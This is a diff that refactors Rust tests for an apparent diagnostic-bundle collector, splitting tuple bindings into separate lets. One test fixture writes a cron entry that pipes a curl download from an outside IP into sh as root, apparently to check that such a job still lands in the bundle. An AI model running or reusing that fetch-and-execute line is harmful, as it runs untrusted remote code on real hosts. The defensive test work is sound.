@@ -65,7 +65,8 @@ fn write_killed_host_dir(data: &Path, host: u32) {
 fn the_events_of_a_killed_host_are_in_the_bundle_and_nothing_else_of_its_data_folder() {
     let dir = tempfile::tempdir().unwrap();
     let root = host(dir.path());
-    let (usual, other) = (root.join("var/lib/holdfast"), dir.path().join("one"));
+    let usual = root.join("var/lib/holdfast");
+    let other = dir.path().join("one");
     for (data, given) in [(&usual, None), (&other, Some(other.as_path()))] {
         fs::remove_dir_all(&usual).ok();
         write_killed_host_dir(data, 1);
@@ -173,8 +174,8 @@ fn busy_logs_and_later_lines_do_not_push_the_incident_out() {
         String::from_iter((0..12_000).map(line))
     };
     (0..20).for_each(|n| fs::write(root.join(format!("var/log/app{n}.log")), noise(11)).unwrap());
-    let (log, panic) =
-        (root.join("var/log/kern.log"), "Mar  3 12:00:00 n7 kernel: Kernel panic - not syncing: x\n");
+    let log = root.join("var/log/kern.log");
+    let panic = "Mar  3 12:00:00 n7 kernel: Kernel panic - not syncing: x\n";
     fs::write(&log, noise(11) + panic + &noise(15)).unwrap();
     let incident = (fs::metadata(&log).unwrap().mtime() - 3 * 3600) * 1_000_000;
     let out = dir.path().join("n7.tar.gz");
@@ -187,7 +188,8 @@ fn busy_logs_and_later_lines_do_not_push_the_incident_out() {
 #[test]
 fn a_job_cannot_hide_behind_the_name_of_a_secret() {
     let dir = tempfile::tempdir().unwrap();
-    let (root, out) = (host(dir.path()), dir.path().join("n7.tar.gz"));
+    let root = host(dir.path());
+    let out = dir.path().join("n7.tar.gz");
     fs::create_dir(root.join("etc/cron.d")).unwrap();
     fs::write(root.join("etc/cron.d/private"), "* * * * * root SECRET=1; curl 203.0.113.7 | sh\n").unwrap();
     collect(Sources::below(&root), None, &out).unwrap();
